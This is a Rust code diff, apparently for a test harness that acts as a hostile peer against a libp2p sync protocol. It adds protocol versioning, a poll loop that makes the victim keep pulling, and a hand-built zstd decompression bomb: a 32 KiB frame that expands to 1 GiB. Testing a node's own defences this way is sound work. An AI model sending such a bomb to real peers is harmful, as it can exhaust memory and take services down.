@@ -3,8 +3,8 @@
 use std::collections::BTreeMap;
 use std::io;
 
-use futures::AsyncReadExt;
-use libp2p::Stream;
+use futures::{AsyncReadExt, AsyncWriteExt};
+use libp2p::{Stream, StreamProtocol};
 use serde::Serialize;
 use serde::de::{DeserializeOwned, IgnoredAny};
 use serde_bytes::Bytes;
@@ -16,22 +16,65 @@ pub const FRAME_MAX: usize = 256 * 1024;
 const COMPRESSED: u8 = 1;
 pub const CONTINUES: u8 = 2;
 
+/// The message that asks which spaces have changed.
+pub const POLL: &str = "p";
+
+/// A version of the sync protocol.
+#[derive(Clone, Copy)]
+pub struct Protocol(pub u32);
+
+impl Protocol {
+    pub const OLDEST: Self = Self(1);
+    pub const NEWEST: Self = Self(7);
+
+    pub fn name(self) -> StreamProtocol {
+        StreamProtocol::try_from_owned(format!("/consilience/sync/{}", self.0)).unwrap()
+    }
+
+    fn uses_zstd(self) -> bool {
+        self.0 >= 6
+    }
+
+    fn compress(self, bytes: &[u8]) -> Vec<u8> {
+        if self.uses_zstd() {
+            zstd::bulk::compress(bytes, 1).unwrap()
+        } else {
+            lz4_flex::block::compress(bytes)
+        }
+    }
+
+    fn decompress(self, block: &[u8]) -> Vec<u8> {
+        if self.uses_zstd() {
+            zstd::bulk::decompress(block, FRAME_MAX).unwrap()
+        } else {
+            lz4_flex::block::decompress(block, FRAME_MAX).unwrap()
+        }
+    }
+}
+
 /// A request from the victim: `{"r": [space, {name: content}]}`.
 pub type Request<T> = BTreeMap<String, (String, BTreeMap<String, T>)>;
 
-/// Receives the victim's next request, together with its name.
-pub async fn requested(stream: &mut Stream) -> io::Result<(String, Vec<u8>)> {
+/// Receives the victim's next request, together with its name. Answers each poll before it with a
+/// change, so that the victim pulls again.
+pub async fn requested(stream: &mut Stream, protocol: Protocol) -> io::Result<(String, Vec<u8>)> {
     loop {
-        let message = receive(stream).await?;
-        // The other messages carry the victim's node info.
-        if let Ok(request) = rmp_serde::from_slice::<Request<IgnoredAny>>(&message) {
-            return Ok((request["r"].1.keys().next().unwrap().clone(), message));
+        let message = receive(stream, protocol).await?;
+        if message == encode(&POLL) {
+            stream.write_all(&frame(0, &encode(&[SPACE]))).await?;
+            stream.flush().await?;
+        }
+        // The other messages carry the victim's node info, or belong to the overlay.
+        if let Ok(request) = rmp_serde::from_slice::<Request<IgnoredAny>>(&message)
+            && let Some((_, content)) = request.get("r")
+        {
+            return Ok((content.keys().next().unwrap().clone(), message));
         }
     }
 }
 
 /// Receives a message.
-pub async fn receive(stream: &mut Stream) -> io::Result<Vec<u8>> {
+pub async fn receive(stream: &mut Stream, protocol: Protocol) -> io::Result<Vec<u8>> {
     let mut message = Vec::new();
     loop {
         let mut header = [0; 6];
@@ -40,7 +83,7 @@ pub async fn receive(stream: &mut Stream) -> io::Result<Vec<u8>> {
         let mut body = vec![0; u32::from_le_bytes([a, b, c, d]) as usize];
         stream.read_exact(&mut body).await?;
         if flags & COMPRESSED > 0 {
-            body = lz4_flex::block::decompress(&body[4..], FRAME_MAX).map_err(io::Error::other)?;
+            body = protocol.decompress(&body[4..]);
         }
         message.extend(body);
         if flags & CONTINUES == 0 {
@@ -60,12 +103,39 @@ pub fn frame(flags: u8, body: &[u8]) -> Vec<u8> {
 }
 
 /// A compressed frame that claims the given decompressed size.
-pub fn compressed(flags: u8, length: u32, body: &[u8]) -> Vec<u8> {
-    let packed = lz4_flex::block::compress(body);
+pub fn compressed(protocol: Protocol, flags: u8, length: u32, body: &[u8]) -> Vec<u8> {
+    frame_of_block(flags, length, &protocol.compress(body))
+}
+
+fn frame_of_block(flags: u8, length: u32, block: &[u8]) -> Vec<u8> {
     frame(
         COMPRESSED | flags,
-        &[length.to_le_bytes().as_slice(), &packed].concat(),
+        &[length.to_le_bytes().as_slice(), block].concat(),
     )
+}
+
+/// A frame of 32 KiB that claims to hold [`FRAME_MAX`] bytes, but is valid zstd for 1 GiB. It is
+/// assembled from run-length blocks, because compressing that much would take too long.
+pub fn zstd_bomb(has_content_size: bool) -> Vec<u8> {
+    const MAGIC: [u8; 4] = [0x28, 0xb5, 0x2f, 0xfd];
+    const WINDOW_OF_128_MIB: u8 = 17 << 3;
+    const RUN_LENGTH: u32 = 1 << 1;
+    const BLOCK_BYTES: u32 = 128 * 1024;
+    const BLOCKS: u32 = 8 * 1024;
+
+    let mut data = MAGIC.to_vec();
+    if has_content_size {
+        data.extend([2 << 6, WINDOW_OF_128_MIB]);
+        data.extend((BLOCKS * BLOCK_BYTES).to_le_bytes());
+    } else {
+        data.extend([0, WINDOW_OF_128_MIB]);
+    }
+    for number in 1..=BLOCKS {
+        let header = BLOCK_BYTES << 3 | RUN_LENGTH | u32::from(number == BLOCKS);
+        data.extend(&header.to_le_bytes()[..3]);
+        data.push(b'x');
+    }
+    frame_of_block(0, u32::try_from(FRAME_MAX).unwrap(), &data)
 }
 
 pub fn encode(value: &impl Serialize) -> Vec<u8> {
@@ -77,10 +147,20 @@ pub fn named<T: Serialize>(name: &'static str, value: T) -> BTreeMap<&'static st
     BTreeMap::from([(name, value)])
 }
 
+/// Whether a message is a value that [`named`] has tagged with this name.
+pub fn is_named(message: &[u8], name: &str) -> bool {
+    const MAP_OF_ONE: u8 = 0x81;
+    message.starts_with(&[vec![MAP_OF_ONE], encode(&name)].concat())
+}
+
 /// The node info that a member sends to make the victim pull from it: its name, its spaces, whether
 /// it wants all other spaces, and its peers.
 pub fn hello() -> Vec<u8> {
-    frame(0, &encode(&named("h", ("hostile", [SPACE], true, [0; 0]))))
+    hello_with(&[SPACE])
+}
+
+pub fn hello_with(spaces: &[&str]) -> Vec<u8> {
+    frame(0, &encode(&named("h", ("hostile", spaces, true, [0; 0]))))
 }
 
 pub fn request(name: &'static str, value: impl Serialize) -> Vec<u8> {
